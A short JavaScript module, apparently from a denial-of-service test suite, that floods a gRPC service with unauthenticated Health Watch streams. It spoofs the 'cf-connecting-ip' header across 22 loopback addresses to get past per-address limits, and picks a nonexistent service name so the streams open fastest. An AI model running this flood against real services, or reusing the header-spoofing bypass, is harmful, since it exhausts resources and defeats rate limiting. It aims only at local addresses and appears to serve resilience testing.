// Opens health `Watch` streams, which need no login, from a series of addresses. Moves on to the next address when a
// stream is rejected.

/** @import { Target } from "../flood.mjs" */
import { once, setMaxListeners } from "node:events";
import { startRequest } from "../flood.mjs";
import { frame } from "../raw_http.mjs";

const ADDRESSES = 22;
const STREAMS_MAX = 3_500;
const AT_ONCE = 4;
/**
 * A request to watch the unknown service "x". Such a stream stays open like any other, but is the fastest to open
 * because it calls no Durable Object.
 */
const BODY = frame(Buffer.from("\n\x01x"));

/**
 * Opens as many streams as possible, and resolves with their number. They stay open until `cut` aborts.
 * @param {Target & { cut: AbortSignal }} target
 */
export async function attack({ url, cut }) {
  setMaxListeners(0, cut);
  let open = 0;
  const fill = async (/** @type {string} */ address) => {
    // wrangler's proxy hides the connection's source address, but forwards this header.
    const target = { url, cut, address, headers: { "cf-connecting-ip": address } };
    for (; open < STREAMS_MAX; open += 1) {
      const [response] = await once(
        startRequest(target, `${url}/grpc.health.v1.Health/Watch`, BODY.length).end(BODY),
        "response",
      );
      response.on("error", () => {}).resume();
      if (response.statusCode !== 200 || response.headers["grpc-status"]) return;
    }
  };
  for (let host = 2; host < 2 + ADDRESSES; host += 1)
    await Promise.all(Array.from({ length: AT_ONCE }, () => fill(`127.0.0.${host}`)));
  return open;
}
